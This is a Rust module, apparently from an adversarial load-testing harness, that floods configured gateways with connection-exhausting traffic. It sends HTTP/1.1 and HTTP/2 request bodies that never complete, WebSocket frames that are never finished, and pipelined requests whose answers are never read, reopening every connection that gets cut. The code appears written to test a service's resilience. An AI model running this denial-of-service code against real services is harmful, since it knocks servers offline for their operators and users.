//! Messages that never end, and answers that are never read, at every gateway.
//!
//! It comes from the honest load's own address, so a gateway cannot tell the two apart by that. Whatever a gateway
//! cuts off is begun again.

use super::{Abuse, Flood, flood::PAUSE};
use anyhow::{Context as _, Result};
use axum::{body::Bytes, http::Request};
use futures_util::future::join_all;
use serde_json::{Value, json};
use std::sync::{Arc, atomic::Ordering::Relaxed};
use tokio::{
    io::{AsyncReadExt as _, AsyncWriteExt as _},
    net::TcpStream,
    task::JoinSet,
    time::sleep,
};

pub const KIND: Abuse = Abuse {
    name: "bodies",
    about: "HTTP bodies and WebSocket frames that never end, and answers that are never read",
    wallets: |_| 0,
    attack: |flood| Box::pin(attack(flood)),
};

/// The route that takes the longest body, how long that is, and the longest message on a stream.
const ROUTE: &str = "/v1/receipts/check";
const BODY: usize = 2 << 20;
const FRAME: usize = 1_310_724;

/// How many requests share one HTTP/2 connection.
const HTTP2_REQUESTS: usize = 512;

/// How many answers each connection asks for and leaves unread: more than the kernel will buffer.
const UNREAD_ANSWERS: usize = 256;

#[derive(Clone, Copy)]
enum Trick {
    Http1Body,
    Http2Bodies,
    Frame,
    Unread,
}

/// How many connections it keeps at each gateway for each trick.
const TRICKS: [(Trick, usize); 4] = [
    (Trick::Http1Body, 256),
    (Trick::Http2Bodies, 1),
    (Trick::Frame, 1_000),
    (Trick::Unread, 16),
];

async fn attack(flood: Arc<Flood>) -> Result<Value> {
    let filler = Bytes::from(vec![b' '; BODY]);
    let mut tasks = JoinSet::new();
    for url in &flood.scene.folder.peers.gateways {
        for trick in TRICKS
            .into_iter()
            .flat_map(|(trick, connections)| vec![trick; connections])
        {
            let endpoint = url.trim_start_matches("http://").to_owned();
            tasks.spawn(repeat(flood.clone(), endpoint, trick, filler.clone()));
        }
    }

    flood.run_to_the_end(tasks).await;
    Ok(json!({}))
}

async fn repeat(flood: Arc<Flood>, endpoint: String, trick: Trick, filler: Bytes) {
    loop {
        if let Ok(socket) = TcpStream::connect(&endpoint).await {
            _ = socket.set_zero_linger();
            flood.to_gateways.fetch_add(1, Relaxed);
            _ = match trick {
                Trick::Http1Body => http1_body(socket, &filler).await,
                Trick::Http2Bodies => http2_bodies(socket, &flood, &filler).await,
                Trick::Frame => frame(socket, &filler).await,
                Trick::Unread => unread(socket).await,
            };
        }
        sleep(PAUSE).await;
    }
}

async fn http1_body(mut socket: TcpStream, filler: &[u8]) -> Result<()> {
    let head = format!("POST {ROUTE} HTTP/1.1\r\nHost: x\r\nContent-Length: {BODY}\r\n\r\n");
    socket.write_all(head.as_bytes()).await?;
    socket.write_all(&filler[..BODY - 1]).await?;
    socket.read_u8().await?;
    Ok(())
}

async fn http2_bodies(socket: TcpStream, flood: &Flood, filler: &Bytes) -> Result<()> {
    let (client, connection) = h2::client::handshake(socket).await?;
    let keep_asking = async || -> Result<()> {
        loop {
            let request = Request::post(format!("http://x{ROUTE}")).body(())?;
            let (refusal, mut body) = client.clone().ready().await?.send_request(request, false)?;
            body.send_data(filler.slice(1..), false)?;
            flood.to_gateways.fetch_add(1, Relaxed);

            _ = refusal.await;
            sleep(PAUSE).await;
        }
    };

    tokio::select! {
        ended = connection => Ok(ended?),
        _ = join_all((0..HTTP2_REQUESTS).map(|_| keep_asking())) => Ok(()),
    }
}

async fn frame(mut socket: TcpStream, filler: &[u8]) -> Result<()> {
    let upgrade = "GET /v1/stream HTTP/1.1\r\nHost: x\r\nUpgrade: websocket\r\nConnection: Upgrade\r\n\
                   Sec-WebSocket-Version: 13\r\nSec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\n\r\n";
    socket.write_all(upgrade.as_bytes()).await?;
    let mut answer = [0; 1_024];
    let length = socket.read(&mut answer).await?;
    answer[..length]
        .strip_prefix(b"HTTP/1.1 101")
        .context("the stream was refused")?;

    // A final binary frame, with a length of eight bytes and a mask of zeros.
    let header = [&[0x82, 0xff][..], &(FRAME as u64).to_be_bytes(), &[0; 4]].concat();
    socket.write_all(&header).await?;
    socket.write_all(&filler[..FRAME - 1]).await?;
    while socket.read(&mut answer).await? > 0 {}
    Ok(())
}

async fn unread(mut socket: TcpStream) -> Result<()> {
    let requests = "GET /v1/openapi.json HTTP/1.1\r\nHost: x\r\n\r\n".repeat(UNREAD_ANSWERS);
    loop {
        socket.write_all(requests.as_bytes()).await?;
        sleep(100 * PAUSE).await;
    }
}
